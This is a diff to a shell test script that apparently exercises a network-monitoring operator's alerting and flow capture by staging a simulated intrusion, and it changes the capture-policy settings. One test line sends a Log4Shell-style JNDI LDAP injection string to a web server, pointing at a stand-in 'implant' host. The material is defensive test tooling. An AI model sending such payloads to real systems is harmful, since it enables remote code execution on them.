@@ -90,7 +90,6 @@ SCRIPT
 
 # A severe alert with references whose flow is archived, and a connection that raises none.
 exploit_and_transfer() {
-  kube patch capturepolicy/around-severe-alerts --type=merge -p '{"spec": {"archiveFlows": true}}'
   kube wait capturepolicy/around-severe-alerts --for=condition=FlowsArchived --timeout=120s
   # shellcheck disable=SC2016 # what the rule looks for
   in_office desk curl -fsS -m 5 -o /dev/null -A '${jndi:ldap://203.0.113.66/a}' "http://$WEB/"
@@ -104,7 +103,7 @@ configure() {
   kube rollout status deployment/trawl-operator --timeout=120s
 }
 
-# The servers of an intruder, a receiver for severe alerts, and a policy that keeps contexts and is at its limit.
+# The servers of an intruder, a receiver for severe alerts, and a policy that is at its limit.
 prepare_incident() {
   mkdir "$S/implant"
   office_program implant-web files busybox httpd -f -p 203.0.113.66:80 -h "$S/implant"
@@ -112,8 +111,7 @@ prepare_incident() {
     --no-hosts --listen-address="$FILES" --bind-interfaces --address=/cdn-update.example/203.0.113.66
   # The Zeek of this installation is a stand-in, which logs only connections.
   kube patch networktap/$TAP --type=merge -p '{"spec": {"analyzers": {"suricata": {"extraLogs": ["dns", "http", "fileinfo"]}}}}'
-  kube patch capturepolicy/around-severe-alerts --type=merge \
-    -p '{"spec": {"flowHistoryOnDisk": true, "rateLimit": {"maxCapturesPerHour": 1}}}'
+  kube patch capturepolicy/around-severe-alerts --type=merge -p '{"spec": {"rateLimit": {"maxCapturesPerHour": 1}}}'
   kube apply -f "$EGRESS"
   kube get configmap trawl-config -o 'jsonpath={.data.trawl\.yaml}' >"$S/trawl.yaml"
   printf '\nnotifications: {receivers: [{name: hook, format: json, url: "http://%s:9093", topics: [alerts]}]}\n' "$NODE_IP" |
